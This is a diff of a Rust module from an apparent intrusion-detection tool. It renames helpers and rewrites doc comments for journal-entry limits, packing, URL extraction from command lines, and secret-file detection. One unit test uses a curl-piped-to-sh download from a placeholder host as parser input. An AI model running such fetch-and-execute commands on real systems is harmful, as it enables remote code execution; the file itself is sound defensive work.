@@ -1,5 +1,5 @@
-//! What agents and aggregators both know about the entries of a journal: their origin, their limits,
-//! and what a path or a command line says about an intrusion.
+//! Journal entry helpers shared by agents and aggregators: origins, size limits, and heuristics for
+//! finding signs of intrusion in paths and command lines.
 
 use std::io::{Read as _, Write as _};
 
@@ -12,26 +12,26 @@ use tiercel_alert::{Alert, FieldValue, Priority, Timestamp};
 
 use crate::v1::{Activity, JournalEntry, OriginFields};
 
-/// Limit for the entries of one [`Activity`], encoded.
+/// Maximum encoded size of the entries in one [`Activity`].
 pub const ACTIVITY_BYTES_MAX: usize = 32 << 10;
 
-/// Limit for the number of entries in one `Activity`.
+/// Maximum number of entries in one `Activity`.
 pub const ACTIVITY_ENTRIES_MAX: usize = 400;
 
-/// Limit for each text of an entry, so that any entry fits into an activity.
+/// Maximum size of each string in an entry, so that any entry fits in an `Activity`.
 pub const TEXT_BYTES_MAX: usize = 4 << 10;
 
-/// Limit for an encoded [`AgentResponse`](crate::v1::AgentResponse).
+/// Maximum size of an encoded [`AgentResponse`](crate::v1::AgentResponse).
 pub const RESPONSE_BYTES_MAX: usize = 64 << 10;
 
-/// Limit for the encoded answer in such a response. The rest is for the ID and the framing.
-pub const ANSWER_BYTES_MAX: usize = RESPONSE_BYTES_MAX - 64;
+/// Maximum size of the encoded payload in an `AgentResponse`, leaving room for the ID and framing.
+pub const RESPONSE_PAYLOAD_BYTES_MAX: usize = RESPONSE_BYTES_MAX - 64;
 
-/// The output field in which the history keeps the entries of an activity; see [`pack`].
+/// The output field that holds journal entries in the alert history. See [`pack`].
 pub const ENTRIES_FIELD: &str = "activity.entries";
 
-/// The directories in which packages install programs. `update-motd.d` is included because each
-/// login runs the scripts in it.
+/// Directories where packages install programs. `update-motd.d` is included because its scripts run
+/// on every login.
 const SYSTEM_DIRECTORIES: [&str; 10] = [
     "/bin/",
     "/etc/update-motd.d/",
@@ -48,8 +48,8 @@ const SYSTEM_DIRECTORIES: [&str; 10] = [
 const URL_SCHEMES: [&str; 4] = ["http", "https", "ftp", "tftp"];
 
 impl OriginFields {
-    /// Returns the fields that decide the origin of an alert.
-    pub fn of(alert: &Alert) -> Self {
+    /// Extracts the fields that determine an alert's origin.
+    pub fn from_alert(alert: &Alert) -> Self {
         let fields = alert.origin_fields().into_iter();
         Self {
             fields: fields
@@ -58,8 +58,8 @@ impl OriginFields {
         }
     }
 
-    /// Returns an alert that has nothing but this origin. It stands for the origin where code expects
-    /// an alert: to find the incident, to test a scope, and in the history.
+    /// Returns a placeholder alert that contains only this origin, for code that expects an alert:
+    /// incident lookup, scope checks and the history.
     pub fn to_alert(&self, hostname: &str) -> Alert {
         let fields = self.fields.iter();
         Alert {
@@ -69,7 +69,7 @@ impl OriginFields {
             source: "syscall".into(),
             hostname: hostname.into(),
             output: "".into(),
-            // The map is sorted by name, as the fields of an alert must be.
+            // Alert fields must be sorted by name, and the map already is.
             fields: fields
                 .map(|(name, value)| {
                     (
@@ -85,8 +85,8 @@ impl OriginFields {
 }
 
 impl JournalEntry {
-    /// Returns the texts that a search looks at.
-    pub fn texts(&self) -> [&str; 7] {
+    /// Returns the fields that a journal search matches against.
+    pub fn searchable_fields(&self) -> [&str; 7] {
         [
             &self.command_line,
             &self.exe_path,
@@ -98,8 +98,8 @@ impl JournalEntry {
         ]
     }
 
-    /// Cuts each text after this many bytes.
-    pub fn shorten(&mut self, bytes_max: usize) {
+    /// Truncates each string field to `bytes_max` bytes.
+    pub fn truncate(&mut self, bytes_max: usize) {
         for text in [
             &mut self.user,
             &mut self.command_line,
@@ -110,11 +110,12 @@ impl JournalEntry {
             &mut self.target,
             &mut self.resolution,
         ] {
-            shorten(text, bytes_max);
+            truncate_with_ellipsis(text, bytes_max);
         }
     }
 
-    /// Returns the path and the hash of the executable and of the script, as far as they are hashed.
+    /// Returns the path and hash of the executable and the script, skipping any that weren't
+    /// hashed.
     pub fn hashed_files(&self) -> impl Iterator<Item = (&str, &str)> {
         [
             (&*self.exe_path, &*self.exe_sha256),
@@ -125,45 +126,46 @@ impl JournalEntry {
     }
 }
 
-/// Compresses entries and encodes them in Base64, so that the history can keep them as the text of
-/// an output field.
+/// Compresses and Base64-encodes entries so that the history can store them in an output field.
 pub fn pack(entries: Vec<JournalEntry>) -> String {
     let activity = Activity {
         entries,
         ..Activity::default()
     };
     let mut encoder = DeflateEncoder::new(Vec::new(), Compression::fast());
-    let written = encoder.write_all(&activity.encode_to_vec());
-    let compressed = written.and_then(|()| encoder.finish());
-    BASE64_STANDARD.encode(compressed.expect("a vector accepts all bytes"))
+    let write_result = encoder.write_all(&activity.encode_to_vec());
+    let compressed = write_result.and_then(|()| encoder.finish());
+    BASE64_STANDARD.encode(compressed.expect("writing to a Vec cannot fail"))
 }
 
-/// Reverses [`pack`]. Any other text has no entries.
+/// Reverses [`pack`]. Returns no entries if the input is invalid.
 pub fn unpack(text: &str) -> Vec<JournalEntry> {
     let compressed = BASE64_STANDARD.decode(text).unwrap_or_default();
     let mut encoded = Vec::new();
-    let read = DeflateDecoder::new(&*compressed).read_to_end(&mut encoded);
+    let read_result = DeflateDecoder::new(&*compressed).read_to_end(&mut encoded);
 
-    let activity = read.ok().and_then(|_| Activity::decode(&*encoded).ok());
+    let activity = read_result
+        .ok()
+        .and_then(|_| Activity::decode(&*encoded).ok());
     activity.unwrap_or_default().entries
 }
 
-/// Cuts a text after this many bytes, and marks the cut.
-pub fn shorten(text: &mut String, bytes_max: usize) {
+/// If `text` is longer than `bytes_max` bytes, truncates it and appends an ellipsis.
+pub fn truncate_with_ellipsis(text: &mut String, bytes_max: usize) {
     if text.len() > bytes_max {
         text.truncate(text.floor_char_boundary(bytes_max));
         text.push('…');
     }
 }
 
-/// Returns whether a text is a SHA-256 in hexadecimal digits.
+/// Returns whether `text` is a hex-encoded SHA-256 hash.
 pub fn is_sha256(text: &str) -> bool {
     text.len() == 64 && text.bytes().all(|byte| byte.is_ascii_hexdigit())
 }
 
-/// Returns whether a program is in a directory in which packages install programs. The hash of such
-/// a program is unlikely to identify an intrusion. Root can put any file there, so the result is
-/// only a hint, and does not prove that the program is harmless.
+/// Returns whether `path` is in a directory where packages install programs, which makes its hash
+/// unlikely to identify an intrusion. This is only a hint: root can put any file there, so it
+/// doesn't prove that the program is harmless.
 pub fn is_system_program(path: &str) -> bool {
     SYSTEM_DIRECTORIES
         .iter()
@@ -172,20 +174,20 @@ pub fn is_system_program(path: &str) -> bool {
 
 /// Returns the URLs in a command line.
 pub fn urls(command_line: &str) -> impl Iterator<Item = &str> {
-    let words = command_line.split(|it: char| it.is_whitespace() || "'\"`;|<>()".contains(it));
+    let words = command_line.split(|ch: char| ch.is_whitespace() || "'\"`;|<>()".contains(ch));
     words.filter_map(|word| {
         let separator = word.find("://")?;
 
-        // The scheme may follow the name of an option, as in `--url=http://`.
-        let before = word[..separator].trim_end_matches(|it: char| it.is_ascii_alphabetic());
+        // The scheme may follow an option name, as in `--url=http://`.
+        let before = word[..separator].trim_end_matches(|ch: char| ch.is_ascii_alphabetic());
         let has_host = word.len() > separator + "://".len();
         let is_known = URL_SCHEMES.contains(&&word[before.len()..separator]);
         (is_known && has_host).then(|| word[before.len()..].trim_end_matches('&'))
     })
 }
 
-/// Returns whether a file is a well-known place of passwords, private keys or tokens. The agent calls
-/// this for each captured open, so it looks at the name of the file first.
+/// Returns whether `path` is a well-known location for passwords, private keys or tokens. The agent
+/// calls this for every captured open, so it checks the filename first.
 pub fn is_secret_file(path: &str) -> bool {
     let Some((directory, name)) = path.rsplit_once('/') else {
         return false;
@@ -212,7 +214,7 @@ mod tests {
     use super::*;
 
     #[test]
-    fn urls_end_where_the_shell_ends_them() {
+    fn urls_end_at_shell_delimiters() {
         let command = "sh -c curl --url=http://a.test/x?y=1&z|sh; wget 'https://b.test/j' é://x http:// \
                        file:///etc (ftp://c.test/f)&";
         assert_eq!(
@@ -249,7 +251,7 @@ mod tests {
     }
 
     #[test]
-    fn origin_fields_give_the_origin_of_their_alert() {
+    fn origin_fields_preserve_alert_origin() {
         let pod = r#""k8s.ns.name": "shop", "k8s.pod.name": "cart-0", "container.name": "cart""#;
         for fields in [
             r#""origin.kind": "login", "origin.user": "ann", "origin.address": "192.0.2.7""#,
@@ -266,11 +268,14 @@ mod tests {
                     "output": "", "time": "2026-11-23T10:33:53Z", "output_fields": {{{fields}}}}}"#
             );
             let alert = Alert::from_falco_json(&json).unwrap();
-            let substitute = OriginFields::of(&alert).to_alert("web-1");
+            let placeholder = OriginFields::from_alert(&alert).to_alert("web-1");
 
             let origin = |alert: &Alert| alert.identity("agent", "web-1").origin;
-            assert_eq!(origin(&substitute), origin(&alert), "{fields}");
-            assert_eq!(OriginFields::of(&substitute), OriginFields::of(&alert));
+            assert_eq!(origin(&placeholder), origin(&alert), "{fields}");
+            assert_eq!(
+                OriginFields::from_alert(&placeholder),
+                OriginFields::from_alert(&alert)
+            );
         }
     }
 }
